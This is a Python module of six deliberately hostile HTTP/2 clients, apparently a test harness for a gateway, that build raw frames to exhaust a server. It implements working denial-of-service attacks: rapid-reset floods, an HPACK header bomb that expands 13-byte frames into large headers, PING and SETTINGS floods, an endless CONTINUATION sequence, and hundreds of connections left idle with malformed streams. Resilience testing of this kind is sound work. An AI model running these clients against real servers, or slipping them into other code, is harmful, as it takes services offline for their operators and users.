"""Clients of HTTP/2 that mean harm. Each takes a gateway's address, and goes on until a time. None of this is recorded."""

import contextlib
import itertools
import socket
import struct
import time

DATA, HEADERS, RST_STREAM, SETTINGS, PING, CONTINUATION = 0, 1, 3, 4, 6, 9
END_STREAM, END_HEADERS = 1, 4
WHOLE = END_STREAM | END_HEADERS
GET_ROOT = b"\x82\x86\x84"  # In HPACK. It is answered with 404.
CANCEL = struct.pack("!I", 8)


def frame(kind, flags, stream, payload=b""):
    return len(payload).to_bytes(3) + struct.pack("!BBI", kind, flags, stream) + payload


def connect(door):
    connection = socket.create_connection(door, timeout=2)
    connection.setsockopt(socket.IPPROTO_TCP, socket.TCP_NODELAY, 1)
    connection.sendall(b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(SETTINGS, 0, 0))
    return connection


def discard_input(connection):
    connection.setblocking(False)
    with contextlib.suppress(BlockingIOError):
        while connection.recv(1 << 20):
            pass
    connection.settimeout(2)


def in_batches(door, until, batches):
    """Sends fifty batches a second. `batches` is given an endless supply of stream numbers for each new connection."""
    while time.monotonic() < until:
        with contextlib.suppress(OSError), connect(door) as connection:
            for batch in batches(itertools.count(1, 2)):
                connection.sendall(batch)
                discard_input(connection)
                time.sleep(0.02)
                if time.monotonic() > until:
                    return
        time.sleep(0.02)


def shut_window(door, until):
    """Never opens its window, and resets each stream once the answer has begun."""
    def batches(numbers):
        while True:
            streams = list(itertools.islice(numbers, 1000))
            yield b"".join(frame(HEADERS, WHOLE, n, GET_ROOT) for n in streams)
            yield b"".join(frame(RST_STREAM, 0, n, CANCEL) for n in streams)

    in_batches(door, until, batches)


def rapid_resets(door, until):
    def batches(numbers):
        while True:
            yield b"".join(frame(HEADERS, WHOLE, n, GET_ROOT) + frame(RST_STREAM, 0, n, CANCEL)
                           for n in itertools.islice(numbers, 500))

    in_batches(door, until, batches)


def header_bomb(door, until):
    """Each frame of 13 bytes names a header of 4,000 bytes four times."""
    def batches(numbers):
        yield frame(HEADERS, WHOLE, next(numbers), b"\x40\x7f\xa1\x1e" + b"a" * 4000 + b"\0")
        while True:
            yield b"".join(frame(HEADERS, WHOLE, n, b"\xbe" * 4) for n in itertools.islice(numbers, 1200))

    in_batches(door, until, batches)


def idle_frames(door, until):
    """Pings, settings, and then a header that never ends."""
    def batches(numbers):
        yield from [frame(PING, 0, 0, bytes(8)) * 1000] * 20
        yield from [frame(SETTINGS, 0, 0) * 4] * 10
        yield frame(HEADERS, 0, stream := next(numbers), GET_ROOT)
        yield from [frame(CONTINUATION, 0, stream) * 1000] * 20

    in_batches(door, until, batches)


def once_wide(door, until):
    """Ten connections that once had 4,000 streams each, and go on with small requests."""
    burst = b"".join(frame(kind, flags, n, payload) for kind, flags, payload in ((HEADERS, END_HEADERS, GET_ROOT), (RST_STREAM, 0, CANCEL))
                     for n in range(1, 8001, 2))
    connections = {}
    while time.monotonic() < until:
        with contextlib.suppress(OSError):
            if len(connections) < 10:
                connections[connection := connect(door)] = itertools.count(8001, 2)
                connection.sendall(burst)
        for _ in range(20):
            for connection, numbers in list(connections.items()):
                try:
                    connection.sendall(frame(HEADERS, WHOLE, next(numbers), b"\x02\x04HEAD\x86\x84"))
                    discard_input(connection)
                except OSError:
                    del connections[connection]
            time.sleep(0.005)


def malformed_then_idle(door, until):
    """Hundreds of connections, each of which opens 1,800 malformed streams at once, and then says nothing."""
    burst, connections = b"".join(frame(HEADERS, WHOLE, n) for n in range(1, 3600, 2)), []
    while time.monotonic() < until:
        with contextlib.suppress(OSError):
            if len(connections) < 480:
                connections.append(connect(door))
                connections[-1].recv(999)
                connections[-1].sendall(burst)
        time.sleep(0.01)


ALL = [shut_window, rapid_resets, header_bomb, idle_frames, once_wide, malformed_then_idle]
